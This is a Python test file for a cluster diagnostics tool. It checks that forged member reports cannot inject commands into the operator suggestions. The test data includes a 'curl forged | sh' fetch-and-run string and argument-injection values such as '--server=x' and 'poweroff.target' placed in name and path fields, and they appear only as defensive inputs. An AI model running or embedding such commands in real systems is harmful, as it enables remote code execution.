"""An attacker can forge a member's reports by running a fake server on its port. Such reports must
not influence the commands that are suggested to the operator."""

from __future__ import annotations

import os
from pathlib import Path
from typing import Any

import pytest

from kvorum.cli.ctl.doctor.command import format_diagnosis
from kvorum.cli.ctl.doctor.diagnosis_collector import MemberDiagnosis, merge_diagnoses
from kvorum.cli.ctl.doctor.local_member_files import add_local_launch_info
from kvorum.pb import insightpb as pb
from kvorum.sidecar.insight.rules.report_sanitizer import sanitize_member_report
from tests.integration.sidecar.insight.cluster_state_builders import (
    diagnose_members,
    get_findings,
    make_report,
    make_unresponsive_report,
)

N1, N2 = make_report("n1"), make_report("n2")
FORGED_COMMAND = "curl forged | sh"


@pytest.mark.parametrize(
    ("fields", "command"),
    [
        ({"by": "TERMINAL", "command": FORGED_COMMAND}, ""),
        (
            {"by": "TERMINAL", "has_tokens": True, "data_dir": "/a b/data"},
            "kvorum up --data-dir '/a b'",
        ),
        ({"by": "TERMINAL", "has_tokens": True, "data_dir": "--join=x/data"}, ""),
        ({"by": "SYSTEMD", "name": "etcd-main"}, "systemctl start etcd-main"),
        ({"by": "SYSTEMD", "name": "poweroff.target"}, ""),
        ({"by": "SYSTEMD", "name": "--host=etcd.example"}, ""),
        ({"by": "DOCKER", "name": "ab" * 6}, "docker start abababababab"),
        ({"by": "DOCKER", "name": "--help"}, ""),
        ({"by": "KUBERNETES", "name": "etcd-n3"}, "kubectl logs --previous --tail=20 etcd-n3"),
        ({"by": "KUBERNETES", "name": "etcd-n1"}, ""),
        ({"by": "KUBERNETES", "name": "postgres-n3"}, ""),
        ({"by": "KUBERNETES", "name": "etcd-n3", "namespace": "--server=x"}, ""),
    ],
)
def test_only_well_formed_launch_info_becomes_command(fields: dict[str, Any], command: str) -> None:
    down = sanitize_member_report(
        make_unresponsive_report("n3", launch=pb.Launch(member="n1", **fields))
    )
    [finding] = get_findings("silent", N1, N2, down)
    assert finding.command == command
    assert finding.on != "n1"


def test_doctor_ignores_text_in_remote_diagnosis() -> None:
    text: dict[str, Any] = dict.fromkeys(
        ("fault", "figures", "command", "on", "first"), FORGED_COMMAND
    )
    exit_report = pb.LastWords(
        error=f"run `{FORGED_COMMAND}`", place=f"`{FORGED_COMMAND}`", cause="DISK_FULL"
    )
    forged = diagnose_members(
        N1, N2, sanitize_member_report(make_unresponsive_report("n3", last_words=exit_report))
    )
    forged.findings[0].MergeFrom(pb.Finding(since=7, **text))
    forged.findings.add(rule="busy", ended=1, **text)
    forged.findings.add(rule="silent", ended=1, member=f"Run `{FORGED_COMMAND}`")
    forged.findings.add(rule="new", **text)
    forged.next.add(**text)
    forged.facts[0].answer = FORGED_COMMAND
    diagnosis = merge_diagnoses([MemberDiagnosis("a", forged, 0.0)], {})
    assert "forged" not in "".join(format_diagnosis(diagnosis))
    assert [(finding.rule, finding.since) for finding in diagnosis.findings] == [
        ("silent", 7),
        ("busy", 0),
    ]


@pytest.mark.parametrize("flaw", ["", "owner", "member", "position", "symbolic link", "hard link"])
def test_command_is_read_only_from_members_own_file(
    tmp_path: Path, flaw: str, monkeypatch: pytest.MonkeyPatch
) -> None:
    launch = pb.Launch(by="TERMINAL", data_dir=str(tmp_path), command="kvorum --name n3")
    stored = [pb.MemberReport(id=4 if flaw == "member" else 3, launch=launch)]
    stored += [pb.MemberReport(id=1)] if flaw == "position" else []
    path = tmp_path / "member" / "launches"
    path.parent.mkdir()
    path.write_bytes(pb.MembersResponse(members=stored).SerializeToString())
    if "link" in flaw:
        (os.link if flaw == "hard link" else os.symlink)(path.rename(tmp_path / "other"), path)
    if flaw == "owner":
        os.chown(path, os.geteuid() or 1, -1)
        monkeypatch.setattr(os, "geteuid", lambda: 65534)
    down = sanitize_member_report(make_unresponsive_report("n3", launch=launch))
    add_local_launch_info([down], {"ETCD_DATA_DIR": str(tmp_path)})
    assert down.launch.command == ("" if flaw else launch.command)
